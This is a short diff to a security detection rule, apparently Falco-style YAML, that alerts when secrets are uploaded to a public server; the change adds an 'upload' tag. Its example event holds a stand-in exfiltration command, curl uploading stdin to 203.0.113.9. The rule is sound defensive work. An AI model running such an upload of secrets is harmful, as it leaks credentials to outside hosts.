@@ -139,7 +139,7 @@
     - condition: ((public_connection_opened and is_upload_command) or sizable_upload) and not run_by_trusted_automation and not is_backup_or_audit
   output: Secrets uploaded | file=%step1.fd.name upload=%step2.proc.cmdline server=%step2.fd.sip user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
   priority: WARNING
-  tags: [host, container, network, mitre_credential_access, mitre_exfiltration, T1552.001, T1048]
+  tags: [host, container, network, upload, mitre_credential_access, mitre_exfiltration, T1552.001, T1048]
   examples:
     fires:
       - - {evt.type: connect, evt.rawres: 0, fd.typechar: '4', fd.snet: 203.0.113.9, proc.name: curl, proc.args: '-T - 203.0.113.9', proc.tree: a}
